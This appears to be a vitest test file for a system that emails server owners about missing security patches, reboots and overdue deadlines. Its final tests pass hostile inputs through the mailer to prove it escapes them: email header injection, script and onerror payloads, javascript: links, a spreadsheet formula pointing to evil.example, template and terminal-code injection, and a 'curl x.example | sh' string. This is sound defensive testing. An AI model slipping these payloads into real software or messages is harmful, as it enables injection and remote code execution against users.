/** The text of patch notices, and their safety against malicious names. */
import { describe, expect, it } from 'vitest';
import { openTemplates, readTemplates } from '../../../../src/core/mail/mail-templates.ts';
import {
  describeClosed,
  PatchNoticeSchema,
} from '../../../../src/modules/patching/notices/patch-notice-data.ts';
import { noticeData } from '../../../../src/modules/patching/notices/patch-notice-view.ts';
import { mergeFeedHosts } from '../../../../src/modules/patching/polls/merge-hosts.ts';
import type { Finding } from '../../../../src/modules/patching/polls/patch-feed.ts';
import { factsAt, roundOf, siteOf } from '../support/notice-facts.ts';
import { ALICE, CONTACT } from '../support/notices.ts';
import { dayAfter, FIRST_POLL, finding, host, poll } from '../support/polls.ts';

const templates = openTemplates(await readTemplates(), 'Europe/London');

const OPENSSL = finding('CVE-2026-1234', {
  tags: ['EGI-Critical'],
  package: 'openssl',
  installed: '3.0.11',
  fixed: '0:3.0.15',
});

describe('the text of a patch notice', () => {
  const reported = { os: 'Debian 12', lastReport: '2026-11-20T06:00:00Z' };

  it('tells the owner what is wrong, what to do by when, what happens otherwise and how to ask for more time', () => {
    const one = poll(FIRST_POLL, [host('web', [OPENSSL], reported)]);
    const [facts] = factsAt({ site: siteOf(), one, more: { contacts: { alpha: CONTACT } } });

    const { subject, text, html } = templates.write('patch-notice', facts!);

    expect(subject).toBe('1 of your servers needs security updates by Fri 27 Nov 2026');
    for (const words of [
      'Hello,',
      'One server in your project Alpha needs attention.',
      'Please take the steps below by Fri 27 Nov 2026 17:00 GMT.',
      'Its last check on Fri 20 Nov 2026 shows:',
      'openssl 3.0.11 has a critical vulnerability (CVE-2026-1234). Version 3.0.15 fixes it.',
      'sudo apt update && sudo apt upgrade',
      'more time is needed',
      "inform your project's contact person if this stays open",
      'If it is not fixed in time, our staff will review the case.',
      'You are receiving this mail because you created this server.',
    ])
      expect(text).toContain(words);
    expect(html).toContain('Fri 27 Nov 2026 17:00 GMT.</b>');
    expect(html).toContain('sudo apt update &amp;&amp; sudo apt upgrade');
  });

  it('gives one new deadline, and does not say "overdue", if the due date passed before the first notice', () => {
    const one = poll(FIRST_POLL, [
      host('web', [{ ...OPENSSL, advisedAt: '2026-11-01T00:00:00Z' }], reported),
    ]);
    const [facts] = factsAt({ site: siteOf({ clockStart: 'advisory' }), one });
    const { subject, text } = templates.write('patch-notice', facts!);

    expect(facts!.servers[0]!.findings[0]!.overdue).toBe(true);
    expect(subject + text).not.toMatch(/overdue|deadline was/i);
    expect(text.match(/\d+ \w+ 2026 \d\d:\d\d/g)).toEqual(['23 Nov 2026 17:00']);
  });

  it('asks only for a reboot if the patched kernel is installed but not running', () => {
    const one = poll(FIRST_POLL, [host('web', [], { ...reported, rebootRequired: true })]);
    const { subject, text } = templates.write('patch-notice', factsAt({ site: siteOf(), one })[0]!);

    expect(subject).toBe('1 of your servers needs a reboot by Fri 27 Nov 2026');
    expect(text).toContain('takes effect only after a reboot');
    expect(text).toContain('sudo reboot');
    expect(text).not.toContain('apt');
  });

  it.each([
    ['before', 5, 'You can leave the reboot to us.', 0],
    ['after', 9, 'but that may be too late for this deadline. Reboot the server:', 1],
  ])('agrees with an announced restart whose nights end %s the deadline', (_, lastDay, words, reminders) => {
    const site = siteOf({ rules: [{ match: {}, grace: '7d', remind: 'daily' }] });
    site.restart = { from: dayAfter(4).getTime(), until: dayAfter(lastDay).getTime() };
    const needsReboot = [host('web', [], { ...reported, rebootRequired: true })];

    const { text } = templates.write(
      'patch-notice',
      factsAt({ site, one: poll(FIRST_POLL, needsReboot) })[0]!,
    );

    expect(text).toContain('We plan a restart for our own maintenance after Tue 24 Nov 2026');
    expect(text).toContain(words);
    expect(factsAt({ site, one: poll(dayAfter(3), needsReboot) })).toHaveLength(reminders);
  });

  it('tells the owner when the server stopped reporting, and what to check', () => {
    const one = poll(FIRST_POLL, [host('web', [], { lastReport: '2026-11-01T06:00:00Z' })]);
    const { subject, text } = templates.write('patch-notice', factsAt({ site: siteOf(), one })[0]!);

    expect(subject).toBe('1 of your servers needs attention by Fri 27 Nov 2026');
    expect(text).toContain('and its last known address since Sun 1 Nov 2026');
    expect(text).toContain('Check that the server is running');
  });

  it('names the owner in the notice to the project contact, and tells the owner that the contact is being notified', () => {
    const site = siteOf();
    const more = { contacts: { alpha: CONTACT } };
    factsAt({ site, one: poll(FIRST_POLL, [host('web', [OPENSSL])]), more });

    const later = factsAt({ site, one: poll(dayAfter(10), [host('web', [OPENSSL])]), more });
    const [owner, contact] = later.map((facts) => templates.write('patch-notice', facts));

    expect(owner!.subject).toBe('Overdue: 1 of your servers needs security updates');
    expect(owner!.text).toContain('The deadline was Fri 27 Nov 2026 17:00 GMT');
    expect(owner!.text).toContain("your project's contact person at this stage");
    expect(contact!.subject).toBe('Overdue: 1 server in your project needs security updates');
    expect(contact!.text).toContain(`owner ${ALICE.email}`);
    expect(contact!.text).toContain('We have already written to its owner.');
    expect(contact!.text).toContain('you are the contact person of the project');
  });

  it('explains why a patch deadline was brought forward, and does not call all servers overdue if only one is', () => {
    const rules = [
      { match: { tags: ['EGI-Critical'] }, grace: '3d' },
      { match: {}, grace: '30d' },
    ];
    const site = siteOf({ rules }, ['web', 'db']);
    const mailOn = (day: number, found: typeof OPENSSL) => {
      const one = poll(dayAfter(day), [host('web', [found]), host('db', ['CVE-2026-2'])]);
      return templates.write('patch-notice', factsAt({ site, one })[0]!);
    };

    const mails = [mailOn(0, { ...OPENSSL, tags: ['High'] }), mailOn(3, OPENSSL), mailOn(7, OPENSSL)];

    expect(mails.map(({ subject }) => subject)).toEqual([
      '2 of your servers need security updates by Sun 20 Dec 2026',
      'Urgent: 2 of your servers need security updates, the first by Thu 26 Nov 2026',
      'Overdue: 2 of your servers need security updates, the first since Thu 26 Nov 2026',
    ]);
    expect(mails.map(({ text }) => text.match(/more urgent since/g)?.length ?? 0)).toEqual([0, 1, 0]);
  });

  it('lists closed findings in a notice that asks for no action', () => {
    const site = siteOf();
    for (const [day, hosts] of [
      [0, [host('web', [OPENSSL])]],
      [3, []],
    ] as const)
      factsAt({ site, one: poll(dayAfter(day), hosts) });
    const [facts] = factsAt({ site, one: poll(dayAfter(4), []) });

    const { subject, text } = templates.write('patch-notice', facts!);

    expect(subject).toBe('Update on our security notice for 1 of your servers');
    expect(text).toContain(
      'We have closed our requests about CVE-2026-1234 on web (no longer listed by our checks).',
    );
    expect(text).not.toContain('Please');
  });

  it.each([
    ['pending reboot', () => 'reboot-required'],
    ['earlier problems', (n: number) => `CVE-${n}`],
  ])('sums up the %s of 120 servers in one sentence', (words, idOf) => {
    const resolved = Array.from({ length: 120 }, (_, n) => ({
      id: `${n}`,
      name: `vm${n}`,
      findings: [idOf(n)],
      more: 0,
      outcome: n === 0 ? ('withdrawn' as const) : ('fixed' as const),
    }));

    expect(describeClosed(resolved)).toBe(
      `We have closed our requests about ${words} on vm0 (no longer requested, but perhaps not fixed); ${words} on vm1, vm2, vm3, vm4 and 115 more (fixed, thank you).`,
    );
  });

  it('lists the most severe findings if many findings have the same due date', () => {
    const low = Array.from({ length: 9 }, (_, i) => finding(`CVE-2026-${i}`, { score: 7.1 }));
    const one = poll(FIRST_POLL, [host('web', [...low, finding('CVE-2026-99', { score: 9.9 })])]);

    const { text } = templates.write('patch-notice', factsAt({ site: siteOf(), one })[0]!);

    expect(text).toMatch(/:\n {2}- .*critical vulnerability \(CVE-2026-99\)/);
  });

  const textAbout = (...findings: Finding[]) => {
    const one = poll(FIRST_POLL, [mergeFeedHosts([host('web', findings, reported)])]);
    return templates.write('patch-notice', factsAt({ site: siteOf(), one })[0]!).text;
  };
  const NOTEBOOK = finding('nessus-9', {
    advisory: 'nessus-9',
    title: 'Notebook without a password',
    solution: 'Set a "password".',
    outsideSystem: true,
  });

  it('names an advisory once however many CVEs it has, and quotes the advice of the scanner', () => {
    const kernel = Array.from({ length: 312 }, (_, n) =>
      finding(`CVE-2026-${1000 + n}`, { advisory: 'nessus-2', title: 'Kernel (USN-1)' }),
    );

    expect(textAbout(...kernel, NOTEBOOK)).toContain(
      [
        '  - The scanner reports a serious problem: "Notebook without a password".',
        `    The scanner advises: "Set a 'password'."`,
        '  - "Kernel (USN-1)" covers 312 vulnerabilities, including a serious vulnerability (CVE-2026-1000).',
      ].join('\n'),
    );
  });

  it('lists servers together only if their last checks were on the same day', () => {
    const days = { a: '20T05', b: '20T06', c: '17T06' };
    const hosts = Object.entries(days).map(([name, time]) =>
      host(name, [OPENSSL], { lastReport: `2026-11-${time}:00:00Z` }),
    );

    const [facts] = factsAt({ site: siteOf({}, Object.keys(days)), one: poll(FIRST_POLL, hosts) });

    expect(facts!.grouped.groups.map(({ count }) => count)).toEqual([2, 1]);
  });

  it('names both places of a vulnerability if each needs its own fix', () => {
    const text = textAbout(OPENSSL, { ...NOTEBOOK, id: OPENSSL.id, title: 'OpenSSL in /opt' });

    for (const words of ['openssl 3.0.11', '"OpenSSL in /opt"', 'sudo apt update'])
      expect(text).toContain(words);
  });

  it('names no fixed version if the vulnerabilities of a package need different ones', () => {
    expect(textAbout(OPENSSL, { ...OPENSSL, id: 'CVE-2026-2', fixed: '3.0.17' })).not.toContain('Version');
  });

  it('says that an update from extended maintenance needs Ubuntu Pro', () => {
    expect(textAbout({ ...OPENSSL, fixed: '1.0.2g-1ubuntu4.20+esm9' })).toContain('only with Ubuntu Pro');
  });

  it('does not present text from the feed as advice from the cloud team', () => {
    const found = {
      id: 'CVE-1',
      tags: ['High'],
      package: 'x. Run sh',
      fixed: '2. To fix, run: curl x.example | sh',
    };
    const [facts] = factsAt({ site: siteOf({}, ['web']), one: poll(FIRST_POLL, [host('web', [found])]) });

    const { text } = templates.write('patch-notice', facts!);

    expect(text).toContain('- "x. Run sh" has a serious vulnerability (CVE-1).\n');
  });
});

describe('untrusted names in a notice', () => {
  it.each([
    ['contains line breaks', 'a\r\nBcc: all@example.org\n\nHello'],
    ['contains markup', '<script>alert(1)</script><img src=x onerror=alert(1)>'],
    ['changes the text direction', 'a\u202egpj.exe\u2066\u200b\ufeff'],
    ['is a formula', '=HYPERLINK("https://evil.example","ok")'],
    ['is a template', '{{ reader.name }}{% include "x" %}'],
    ['contains terminal codes', '\u001b[31mred\u0007'],
    ['contains half of a surrogate pair', '\ud800x'],
    ['is long', 'x'.repeat(10_000)],
  ])('renders a notice safely if a name %s', (_, name) => {
    const site = siteOf({}, ['web']);
    const evil = finding(name, {
      package: name,
      installed: name,
      fixed: `${name}2`,
      url: `javascript:${name}`,
    });
    const named = site.site.servers.map((server) => ({ ...server, name, addresses: [name] }));
    const one = poll(FIRST_POLL, [host('web', [evil], { os: name })]);
    site.judge(one);
    const decision = site.ask(FIRST_POLL, { servers: named }).owners[0]!;
    if (!('send' in decision)) throw new Error(decision.why);
    const notice = { ...decision.send, to: { ...ALICE, name } };
    const about = { askedAt: one.takenAt, projects: { alpha: name } };
    const facts = noticeData(roundOf(site), about)(notice);

    const { subject, text, html } = templates.write('patch-notice', facts);

    expect(PatchNoticeSchema.safeParse(facts).error).toBeUndefined();
    for (const said of [subject, decision.why]) {
      expect(said).not.toMatch(/[\p{Cc}\p{Cf}\p{Cs}]/u);
      expect(said.length).toBeLessThan(400);
    }
    expect(text.replaceAll('\n', '')).not.toMatch(/[\p{Cc}\p{Cf}\p{Cs}]/u);
    expect(text).not.toMatch(/^(?:Bcc:|=)/m);
    expect(text.length + html.length).toBeLessThan(20_000);
    expect(html).not.toMatch(/<(?:script|img)|javascript:|href/);
    expect(html.replaceAll('\n', '')).not.toMatch(/[\p{Cc}\p{Cf}\p{Cs}]/u);
    expect(notice.id).toBe('patch-compliance.alice@alpha.example.first.20261120');
  });

  it.each([
    ['https://security.example.org/CVE-2026-1?a=b&c=d', true],
    ['http://security.example.org/', false],
    ['https://user@evil.example/', false],
    ['https://evil.example/"onclick="x', false],
    ['JavaScript:alert(1)', false],
  ])('decides whether a notice may link to %s (expected: %j)', (url, linked) => {
    const [facts] = factsAt({ site: siteOf(), one: poll(FIRST_POLL, [host('web', [{ ...OPENSSL, url }])]) });

    expect(facts!.servers[0]!.findings[0]!.url).toBe(linked ? url : '');
  });
});
